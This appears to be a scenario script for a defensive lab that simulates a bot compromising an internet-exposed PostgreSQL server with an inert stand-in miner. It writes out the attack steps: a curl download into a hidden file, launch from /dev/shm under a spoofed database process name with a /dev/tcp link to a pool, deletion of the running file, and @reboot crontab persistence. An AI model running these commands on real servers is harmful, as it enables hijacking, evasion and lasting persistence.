# A bot makes the database server on db-1, whose port is open to the internet, fetch a miner that deletes its own file and runs under the database's name.
# This follows reports of miners that use a database's default account and its way to run programs. The miner is only `sleep`.
FROM=203.0.113.91 FILES=203.0.113.92 POOL=203.0.113.93 HIDDEN=/var/lib/postgres/.pg_core
joins $FROM
server $FILES
holds $POOL 14444
inert pg_core
service db-1 postgresql postgres "${IP[db-1]}" 5432
query() { post $FROM db-1 :5432/ "run $1" >/dev/null; }
settle on app-1 'curl -so /dev/null http://db-1:5432/'

entry db-1 $FROM postgresql postgresql.service
reached db-1

step db-1 postgres no "$FROM|uname|nproc" "$FROM has the database run uname, nproc and ps"
lasting db-1 "$FROM|$FILES|$POOL|pg_core|postmaster|postgresql\.service"
query 'uname -m; nproc; ps x'
step db-1 postgres yes "pg_core|$FILES" "fetches a program from $FILES into the database's home"
query "curl -so $HIDDEN http://$FILES:8080/pg_core; chmod 700 $HIDDEN"
step db-1 postgres yes "$(started postmaster $POOL)" "starts a copy in /dev/shm as a worker of the database, connected to $POOL"
query "cp $HIDDEN /dev/shm/postmaster
  setsid -f bash -c 'exec -a \"postgres: walwriter\" /dev/shm/postmaster 99999 3<>/dev/tcp/$POOL/14444' </dev/null >/dev/null 2>&1
  sleep 2; rm /dev/shm/postmaster"
also db-1 postgres yes '(?is)(?=.*postmaster)(?=.*(delet|\brm\b))' "and deletes the copy while it runs"
PATIENCE=20 soon outside sh -c "ss -Htn src $POOL | grep -q ."
step db-1 postgres yes crontab "has the account's crontab start it after a boot"
query "echo '@reboot $HIDDEN 99999' | crontab -"
close
sleep $((2 * PAUSE))
alert db-1 "High processor load for a long time"

their_addresses $FROM $FILES $POOL
way db-1 process 'postgres: walwriter'
their_crontab db-1 postgres $HIDDEN or file $HIDDEN
way db-1 manual "the database's open port and default account"
keeps "the way from app-1 to the database" on app-1 'curl -fsm 20 http://db-1:5432/'
